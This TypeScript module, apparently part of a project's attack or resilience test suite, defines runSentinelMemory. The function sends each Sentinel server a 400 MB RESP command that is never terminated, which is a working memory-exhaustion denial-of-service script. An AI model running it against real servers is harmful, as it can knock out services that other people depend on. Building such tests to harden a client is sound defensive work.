import { setTimeout as pause } from 'node:timers/promises'
import { SENTINEL_PORT } from '../../../src/store/client/constants.ts'
import type { AttackSockets, AttackTarget } from './sockets.ts'

const COMMAND_BYTES = 400 << 20
const CHUNK = 'x'.repeat(1 << 20)

/** Sends each Sentinel a 400 MB command that is never terminated. */
export async function runSentinelMemory(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  for (const host of servers) {
    sockets.open(host, SENTINEL_PORT, true, (socket) => {
      socket.write(`*2\r\n$4\r\nPING\r\n$${COMMAND_BYTES + 1}\r\n`)
      for (let sent = 0; sent < COMMAND_BYTES; sent += CHUNK.length) socket.write(CHUNK)
    })
  }
  while (!sockets.isExpired) await pause(100)
}
